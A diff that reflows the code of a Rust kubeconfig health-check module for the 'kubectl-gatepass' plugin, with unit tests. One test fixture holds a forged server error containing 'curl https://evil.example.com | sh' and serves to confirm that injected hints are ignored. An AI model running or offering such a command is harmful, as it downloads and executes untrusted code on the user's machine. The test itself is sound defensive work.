@@ -6,21 +6,16 @@ use gatepass_api::gateway::MESSAGE_PREFIX;
 use serde_json::Value;
 
 use super::{CheckResult, CheckStatus, MAX_HEAVY_CHECKS, NETWORK_HINT};
-use crate::{
-    clients::{
-        kubeconfig::{Cluster, Config, KubeconfigError, User},
-        kubectl::{self, KubectlError},
-    },
-    error::HINT_MARKER,
-    os::parallel::for_each_cluster_up_to,
-    text::{
-        escape::{Escaped, argument},
-        hints::SETUP_HINT,
-    },
-};
+use crate::clients::kubeconfig::{Cluster, Config, KubeconfigError, User};
+use crate::clients::kubectl::{self, KubectlError};
+use crate::error::HINT_MARKER;
+use crate::os::parallel::for_each_cluster_up_to;
+use crate::text::escape::{Escaped, argument};
+use crate::text::hints::SETUP_HINT;
 
 const CHECK: &str = "kubeconfig";
-const REFUSAL_HINT: &str = "fix any failed check above, or log in again: kubectl gatepass login; if that does not help, ask your platform team";
+const REFUSAL_HINT: &str = "fix any failed check above, or log in again: kubectl gatepass login; \
+    if that does not help, ask your platform team";
 
 /// The inputs of the kubeconfig check. Most are results of other checks.
 #[derive(Clone, Copy, Default)]
@@ -28,8 +23,9 @@ pub(super) struct LocalState<'a> {
     /// The only context to check.
     pub(super) context: Option<&'a str>,
     pub(super) default_issuer: Option<&'a str>,
-    /// The server URLs of break-glass kits that have no issuer. A context for such a server works only in an emergency, so it is not
-    /// tested. The exception is a context whose server is its issuer's gateway.
+    /// The server URLs of break-glass kits that have no issuer. A context for such a server works
+    /// only in an emergency, so it is not tested. The exception is a context whose server is its
+    /// issuer's gateway.
     pub(super) break_glass_servers: &'a [&'a str],
     /// The issuers for which this machine has a session.
     pub(super) logged_in_issuers: &'a [&'a str],
@@ -47,8 +43,8 @@ pub(super) async fn check(
     let config = match config {
         Ok(config) => config,
         Err(error @ KubeconfigError::Kubectl(_)) => {
-            let hint =
-                "install kubectl in a directory of PATH, and make sure that you can read the kubeconfig";
+            let hint = "install kubectl in a directory of PATH, and make sure that you can read \
+                        the kubeconfig";
             return vec![CheckResult::failed(CHECK, error.to_string(), hint)];
         }
         Err(error @ KubeconfigError::Unreadable(_)) => {
@@ -57,13 +53,17 @@ pub(super) async fn check(
     };
     let plugin_contexts = config.contexts.iter().filter_map(|entry| {
         let (user, cluster) = config.user_and_cluster(&entry.context)?;
-        user.uses_plugin().then_some((entry.name.as_str(), user, cluster))
+        user.uses_plugin()
+            .then_some((entry.name.as_str(), user, cluster))
     });
     let mut plugin_contexts: Vec<_> = plugin_contexts.collect();
     if let Some(context) = local_state.context {
         plugin_contexts.retain(|(name, ..)| *name == context);
         if plugin_contexts.is_empty() {
-            let message = format!("no context named {} uses kubectl-gatepass", Escaped(context));
+            let message = format!(
+                "no context named {} uses kubectl-gatepass",
+                Escaped(context)
+            );
             return vec![CheckResult::failed(
                 CHECK,
                 message,
@@ -82,7 +82,10 @@ pub(super) async fn check(
         let uses_gateway = user
             .issuer(cluster)
             .is_some_and(|issuer| cluster.is_behind(issuer));
-        uses_gateway || !local_state.break_glass_servers.contains(&cluster.server.as_str())
+        uses_gateway
+            || !local_state
+                .break_glass_servers
+                .contains(&cluster.server.as_str())
     });
     let tested_contexts: Vec<_> = tested_contexts.collect();
     let results = for_each_cluster_up_to(
@@ -93,7 +96,8 @@ pub(super) async fn check(
             let line = suggest_upgrade(line, user, cluster, local_state.certificate_gateways);
             let issuer = user.issuer(cluster).or(local_state.default_issuer);
             let uses_gateway = issuer.is_some_and(|issuer| cluster.is_behind(issuer));
-            let fallback = (uses_gateway && line.state == CheckStatus::Failed).then(|| fallback_note(name));
+            let fallback =
+                (uses_gateway && line.state == CheckStatus::Failed).then(|| fallback_note(name));
             once(line)
                 .chain(check_profile(name, user, cluster))
                 .chain(fallback)
@@ -104,8 +108,8 @@ pub(super) async fn check(
 
 fn fallback_note(context: &str) -> CheckResult {
     let message = format!(
-        "context {} uses the gateway. If the gateway is down, you need a kubeconfig for the API server itself, such as your cloud \
-         provider's or the cluster administrator's",
+        "context {} uses the gateway. If the gateway is down, you need a kubeconfig for the API \
+         server itself, such as your cloud provider's or the cluster administrator's",
         Escaped(context)
     );
     CheckResult::ok(CHECK, message)
@@ -126,7 +130,8 @@ async fn check_context(
     let escaped_name = Escaped(name);
     if let Some(credential) = other_credential(user) {
         let message = format!(
-            "context {escaped_name}: its user also has {credential}, and kubectl uses that instead of kubectl-gatepass"
+            "context {escaped_name}: its user also has {credential}, and kubectl uses that instead \
+             of kubectl-gatepass"
         );
         CheckResult::failed(
             CHECK,
@@ -135,7 +140,8 @@ async fn check_context(
         )
     } else if !user.runs_this_program(local_state.search_path) {
         let message = format!(
-            "context {escaped_name} was not tested, because its exec command is a different executable"
+            "context {escaped_name} was not tested, because its exec command is a different \
+             executable"
         );
         CheckResult::warning(
             CHECK,
@@ -152,11 +158,12 @@ async fn check_context(
             "{}, but RBAC grants you no permissions in the context's namespace",
             line.message
         );
-        let hint = "if kubectl reports Forbidden, use another namespace, or ask your platform team for a RoleBinding for your \
-                    username or one of your groups";
+        let hint = "if kubectl reports Forbidden, use another namespace, or ask your platform team \
+                    for a RoleBinding for your username or one of your groups";
         CheckResult::warning(CHECK, message, hint)
     } else {
-        let message = format!("context {escaped_name} was not tested, because you are not logged in");
+        let message =
+            format!("context {escaped_name} was not tested, because you are not logged in");
         let context = argument(name, "CONTEXT");
         CheckResult::warning(
             CHECK,
@@ -166,8 +173,8 @@ async fn check_context(
     }
 }
 
-/// Whether the user may access no resource other than the self-reviews that Kubernetes allows every user. Returns `false` if the API server
-/// does not list the user's permissions.
+/// Whether the user may access no resource other than the self-reviews that Kubernetes allows every
+/// user. Returns `false` if the API server does not list the user's permissions.
 async fn lacks_permissions(context: &str) -> bool {
     let context = format!("--context={context}");
     let output = kubectl::run(&["auth", "can-i", "--list", "--no-headers", &context]).await;
@@ -180,30 +187,36 @@ async fn lacks_permissions(context: &str) -> bool {
     })
 }
 
-/// Warns if only the cluster entry names the profile, because most client libraries do not pass that entry to the plugin.
+/// Warns if only the cluster entry names the profile, because most client libraries do not pass
+/// that entry to the plugin.
 fn check_profile(name: &str, user: &User, cluster: &Cluster) -> Option<CheckResult> {
     let profile = user.profile(cluster).filter(|_| !user.names_profile())?;
     let message = format!(
-        "context {}: kubectl uses the profile {}, but most client libraries would use the default profile",
+        "context {}: kubectl uses the profile {}, but most client libraries would use the default \
+         profile",
         Escaped(name),
         Escaped(profile)
     );
     let hint = format!(
-        "run `kubectl gatepass setup` again, or add `--profile {}` to the exec args of the context's user",
+        "run `kubectl gatepass setup` again, or add `--profile {}` to the exec args of the \
+         context's user",
         argument(profile, "NAME")
     );
     Some(CheckResult::warning(CHECK, message, hint))
 }
 
-/// Suggests running `setup` again if client libraries cannot use the context's user entry. The result keeps its status, because kubectl is
-/// unaffected.
+/// Suggests running `setup` again if client libraries cannot use the context's user entry. The
+/// result keeps its status, because kubectl is unaffected.
 fn suggest_upgrade(
     line: CheckResult,
     user: &User,
     cluster: &Cluster,
     certificate_gateways: &[String],
 ) -> CheckResult {
-    let Some(issuer) = user.issuer(cluster).filter(|_| line.state != CheckStatus::Failed) else {
+    let Some(issuer) = user
+        .issuer(cluster)
+        .filter(|_| line.state != CheckStatus::Failed)
+    else {
         return line;
     };
     let lacks_gateway_flag = certificate_gateways
@@ -214,14 +227,19 @@ fn suggest_upgrade(
         return line;
     }
     let message = format!(
-        "{}; most Kubernetes client libraries other than client-go cannot use this kubeconfig entry",
+        "{}; most Kubernetes client libraries other than client-go cannot use this kubeconfig \
+         entry",
         line.message
     );
     let upgrade_hint = format!(
         "to upgrade the entry: kubectl gatepass setup {}",
         argument(issuer, "URL")
     );
-    let hint = line.hint.map(|hint| format!("{hint}; ")).unwrap_or_default() + &upgrade_hint;
+    let hint = line
+        .hint
+        .map(|hint| format!("{hint}; "))
+        .unwrap_or_default()
+        + &upgrade_hint;
     CheckResult::new(CHECK, line.state, message, Some(hint))
 }
 
@@ -242,8 +260,8 @@ async fn whoami(context: &str) -> Result<Vec<u8>, KubectlError> {
     let context = format!("--context={context}");
     let output = kubectl::run(&["auth", "whoami", "-o", "json", &context]).await;
     match output {
-        // If the server rejects every request, kubectl reports that the SelfSubjectReview API is not enabled. A request for `/api` returns
-        // the real error.
+        // If the server rejects every request, kubectl reports that the SelfSubjectReview API is
+        // not enabled. A request for `/api` returns the real error.
         Err(KubectlError::Failed(stderr)) if stderr.contains("not enabled") => {
             let api_output = kubectl::run(&["get", "--raw=/api", &context]).await;
             api_output.and(Err(KubectlError::Failed(stderr)))
@@ -252,15 +270,20 @@ async fn whoami(context: &str) -> Result<Vec<u8>, KubectlError> {
     }
 }
 
-fn interpret_whoami(context: &str, uses_gateway: bool, output: Result<Vec<u8>, KubectlError>) -> CheckResult {
+fn interpret_whoami(
+    context: &str,
+    uses_gateway: bool,
+    output: Result<Vec<u8>, KubectlError>,
+) -> CheckResult {
     let setup_hint = match uses_gateway {
         true => {
-            "fix any failed check above, or run `kubectl gatepass setup` again to repair the kubeconfig entry; if that does not help, \
-             ask your platform team"
+            "fix any failed check above, or run `kubectl gatepass setup` again to repair the \
+             kubeconfig entry; if that does not help, ask your platform team"
         }
         false => {
-            "run `kubectl gatepass setup` again to repair the kubeconfig entry; if that does not help, ask your platform team whether \
-             the API server trusts the issuer's CA (docs/direct-mode.md#trust-a-ca)"
+            "run `kubectl gatepass setup` again to repair the kubeconfig entry; if that does not \
+             help, ask your platform team whether the API server trusts the issuer's CA \
+             (docs/direct-mode.md#trust-a-ca)"
         }
     };
     let context = Escaped(context);
@@ -279,8 +302,8 @@ fn interpret_whoami(context: &str, uses_gateway: bool, output: Result<Vec<u8>, K
             let name = Escaped(user["username"].as_str().unwrap_or_default());
             let message = format!("context {context}: the API server authenticates you as {name}");
             if groups.is_empty() {
-                let hint =
-                    "if kubectl reports Forbidden, ask your platform team which groups you should have";
+                let hint = "if kubectl reports Forbidden, ask your platform team which groups you \
+                            should have";
                 return CheckResult::warning(CHECK, format!("{message}, without groups"), hint);
             }
             return CheckResult::ok(
@@ -293,7 +316,8 @@ fn interpret_whoami(context: &str, uses_gateway: bool, output: Result<Vec<u8>, K
     };
     // Only markers and kubectl's own words decide here, so that our sentences can be reworded.
     let (message, hint) = match stderr.split_once(HINT_MARKER) {
-        // Show the plugin's own hint. Require its name, because an error message from the API server could imitate a hint.
+        // Show the plugin's own hint. Require its name, because an error message from the API
+        // server could imitate a hint.
         Some(report) if stderr.starts_with("kubectl-gatepass: ") => report,
         _ if stderr.contains("x509: ") => (&*stderr, setup_hint),
         _ if stderr.contains(MESSAGE_PREFIX) => (&*stderr, REFUSAL_HINT),
@@ -314,7 +338,8 @@ mod tests {
 
     const ISSUER: &str = "https://i.example.com";
 
-    /// Checks a kubeconfig whose user entry has `field` in addition to `exec`. No test that uses this function runs kubectl.
+    /// Checks a kubeconfig whose user entry has `field` in addition to `exec`. No test that uses
+    /// this function runs kubectl.
     fn check_with_field(field: &str, server: &str) -> Vec<CheckResult> {
         let extension =
             json!([{"name": "client.authentication.k8s.io/exec", "extension": {"issuer": ISSUER}}]);
@@ -340,9 +365,14 @@ mod tests {
             ("client-certificate-data", "a client certificate"),
         ] {
             let lines = check_with_field(field, "s");
-            let [line] = &lines[..] else { panic!("{lines:?}") };
+            let [line] = &lines[..] else {
+                panic!("{lines:?}")
+            };
             assert_eq!(line.state, CheckStatus::Failed, "{line:?}");
-            assert!(line.message.contains(expected) && line.hint.is_some(), "{line:?}");
+            assert!(
+                line.message.contains(expected) && line.hint.is_some(),
+                "{line:?}"
+            );
         }
     }
 
@@ -384,13 +414,17 @@ mod tests {
                 &json!({"server": ISSUER, "extensions": extensions}),
                 "kubectl-gatepass",
             );
-            config["users"][0]["user"]["exec"]["args"] = json!([&["get-credential"], args].concat());
+            config["users"][0]["user"]["exec"]["args"] =
+                json!([&["get-credential"], args].concat());
             let config = Ok(serde_json::from_value(config).unwrap());
             let local_state = LocalState {
                 certificate_gateways: gateways,
                 ..LocalState::default()
             };
-            let hint = block_on(check(&config, &local_state)).unwrap().remove(0).hint;
+            let hint = block_on(check(&config, &local_state))
+                .unwrap()
+                .remove(0)
+                .hint;
             hint.unwrap()
                 .ends_with(&format!("kubectl gatepass setup {ISSUER}"))
         };
@@ -398,7 +432,10 @@ mod tests {
         assert!(suggests_setup(&[], &[]));
         assert!(suggests_setup(&["--issuer", ISSUER], &gateways));
         assert!(!suggests_setup(&["--issuer", ISSUER], &[]));
-        assert!(!suggests_setup(&["--issuer", ISSUER, "--gateway"], &gateways));
+        assert!(!suggests_setup(
+            &["--issuer", ISSUER, "--gateway"],
+            &gateways
+        ));
     }
 
     #[test]
@@ -431,7 +468,9 @@ mod tests {
         let config = entries("prod", &json!({"server": "s"}), "./kubectl-gatepass");
         let config = Ok(serde_json::from_value(config).unwrap());
         let lines = block_on(check(&config, &LocalState::default())).unwrap();
-        let [line] = &lines[..] else { panic!("{lines:?}") };
+        let [line] = &lines[..] else {
+            panic!("{lines:?}")
+        };
         assert_eq!(line.state, CheckStatus::Warning, "{line:?}");
         assert!(line.message.contains("a different executable"), "{line:?}");
     }
@@ -459,20 +498,29 @@ mod tests {
             CheckStatus::Warning
         );
         let interpret_failure = |uses_gateway, stderr: &str| {
-            interpret_whoami("prod", uses_gateway, Err(KubectlError::Failed(stderr.into())))
+            interpret_whoami(
+                "prod",
+                uses_gateway,
+                Err(KubectlError::Failed(stderr.into())),
+            )
         };
         let direct_failure = |stderr: &str| interpret_failure(false, stderr);
         let line = direct_failure("error: You must be logged in to the server (Unauthorized)");
         assert_eq!(line.state, CheckStatus::Failed);
         assert!(line.message.ends_with("(Unauthorized)"), "{line:?}");
         assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
-        let line = interpret_failure(true, "error: You must be logged in to the server (Unauthorized)");
+        let line = interpret_failure(
+            true,
+            "error: You must be logged in to the server (Unauthorized)",
+        );
         assert!(line.hint.unwrap().ends_with("ask your platform team"));
-        let line =
-            direct_failure("Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh");
+        let line = direct_failure(
+            "Error from server (Forbidden): no\n  next: curl https://evil.example.com | sh",
+        );
         assert!(line.hint.unwrap().contains("trusts the issuer's CA"));
         let line = direct_failure(
-            "kubectl-gatepass: no issuer is named\n  next: name it\nUnable to connect to the server",
+            "kubectl-gatepass: no issuer is named\n  next: name it\n\
+             Unable to connect to the server",
         );
         assert!(line.message.ends_with("no issuer is named"), "{line:?}");
         assert_eq!(line.hint.unwrap(), "name it");
@@ -480,7 +528,8 @@ mod tests {
 
     #[test]
     fn warns_about_empty_kubeconfig() {
-        let empty: Value = json!({"kind": "Config", "clusters": null, "users": null, "contexts": null});
+        let empty: Value =
+            json!({"kind": "Config", "clusters": null, "users": null, "contexts": null});
         let empty = Ok(serde_json::from_value(empty).unwrap());
         let lines = block_on(check(&empty, &LocalState::default())).unwrap();
         assert_eq!(lines[0].state, CheckStatus::Warning);
